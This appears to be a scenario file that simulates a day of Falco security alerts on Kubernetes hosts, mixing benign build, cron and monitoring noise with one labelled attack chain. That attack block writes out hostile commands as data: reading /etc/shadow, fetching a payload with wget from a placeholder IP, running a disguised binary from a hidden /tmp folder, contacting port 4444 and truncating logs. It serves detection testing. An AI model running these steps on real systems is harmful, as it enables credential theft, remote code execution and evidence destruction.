# A day of activity in Kubernetes and on the hosts that run Falco.
#
#   times    How often the activity occurs, each time on one of `hosts`. If omitted, the activity is all-day background noise.
#   parents  The ancestor processes between the container or service and the commands.
#   steps    rule | priority | tactics | command | file or address. A `>` prefix marks a file write, and `{n}` in a command
#            expands to a random number.

# An attack.
- attack: 2
  times: 1
  hosts: falco
  workload: shop/checkout
  user: app
  parents: [/usr/bin/java -jar checkout.jar, /usr/bin/sh]
  steps:
    - Read sensitive file untrusted | Warning | credential_access | /usr/bin/cat /etc/shadow | /etc/shadow
    - Launch Ingress Remote File Copy Tools in Container | Notice | command_and_control | /usr/bin/wget -q http://198.51.100.7/k
    - Drop and execute new binary in container | Critical | persistence | /tmp/.k/kthreadd -t 2
    - Detect outbound connections to common miner pool ports | Critical | impact | /tmp/.k/kthreadd -t 2 | 198.51.100.7:4444
    - Clear Log Activities | Warning | defense_evasion | /usr/bin/truncate -s 0 /var/log/app.log | >/var/log/app.log

# Builds, debugging and scans.
- times: 4
  hosts: build
  workload: ci/runner
  parents: [/usr/bin/bash build.sh]
  steps:
    - Package manager run in a container | Notice | execution persistence | /usr/bin/apt-get install -y protobuf-compiler
    - New executable run in a container | Critical | execution persistence | /usr/bin/protoc --version
- times: 8
  hosts: node
  workload: shop/cart
  steps:
    - Interactive shell in a container | Notice | execution | /usr/bin/bash
- times: 12
  hosts: falco
  service: /usr/sbin/cron
  steps:
    - Read sensitive file untrusted | Warning | credential_access | /opt/audit/scan --daily | /etc/sudoers
    - Write below etc | Error | persistence | /opt/audit/scan --daily | >/etc/audit/last-scan

# Noise.
- hosts: node
  workload: kube-system/node-probe
  steps:
    - Privileged container started | Notice | privilege_escalation execution | /usr/bin/probe --once
    - Container started with a sensitive host mount | Notice | privilege_escalation | /usr/bin/probe --once
- hosts: build
  workload: ci/render
  steps:
    - Payload decoded in a container | Notice | defense_evasion | /usr/bin/base64 -d template-{n}.b64
- hosts: node
  workload: payments/ledger
  user: app
  steps:
    - Unexpected outbound connection | Warning | command_and_control exfiltration | /usr/local/bin/ledger serve | 203.0.113.20:8443
- hosts: falco
  workload: monitoring/exporter
  steps:
    - Contact K8S API Server From Container | Notice | discovery | /usr/bin/exporter | 10.96.0.1:443
